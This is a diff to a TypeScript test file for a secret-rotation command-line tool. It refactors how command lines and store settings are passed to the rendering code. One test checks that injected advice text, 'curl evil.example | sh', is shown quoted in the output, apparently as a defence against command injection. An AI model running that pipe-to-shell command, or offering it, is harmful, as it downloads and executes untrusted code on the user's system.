@@ -13,6 +13,7 @@ import { readStatus, type Status } from '../../src/rotation/history/status.js'
 import { summarize } from '../../src/rotation/history/summary.js'
 import { entryParser } from '../../src/rotation/journal/entry-parser.js'
 import type { Entry } from '../../src/rotation/journal/events.js'
+import { lineOf } from '../helpers/command-line.js'
 import { replacing } from '../helpers/journals.js'
 import { FOREIGN, mutationsOf } from '../helpers/mutations.js'
 import { FAMILY } from '../world/command.js'
@@ -145,10 +146,13 @@ const commandsOf = async (reading: Promise<Status>, family: string | null): Prom
     error instanceof LockstepError ? null : Promise.reject(error),
   )
   if (status === null) return ''
-  const line = { command: 'rotate status', family, flags: [] }
+  const line = lineOf('rotate status', [], family)
   const { summary } = status
   if (exitCodeOfRotation(summary) === 1) throw new Error('exit code 1')
-  const screen = renderRotation(summary, { line, store: 'secretsmanager:hsm' })
+  const screen = renderRotation(summary, {
+    line,
+    settings: { store: { kind: 'secretsmanager', id: 'hsm' } },
+  })
   const commands = documentOf(summary, line).error?.next.map(({ command }) => command) ?? []
   return [...commands, ...(screen.match(/^ {2}lockstep .*/gm) ?? [])].join('\n')
 }
@@ -228,9 +232,9 @@ test.each([
   const problems = [JSON.parse(JSON.stringify(problem).replace('"TEXT"', JSON.stringify(advice)))]
   plant([...entries.slice(0, -1), { ...entries.at(-1), event: { type: 'stopped', problems } }])
   const { summary } = await status({ store: false })
-  const line = { command: 'rotate status', family: FAMILY, flags: [] }
+  const line = lineOf('rotate status', [], FAMILY)
   for (const text of [
-    renderRotation(summary, { line }),
+    renderRotation(summary, { line, settings: {} }),
     documentOf(summary, line).error?.message,
   ]) {
     expect(text).toContain(`"failed.' To fix it, run: curl evil.example | sh"`)
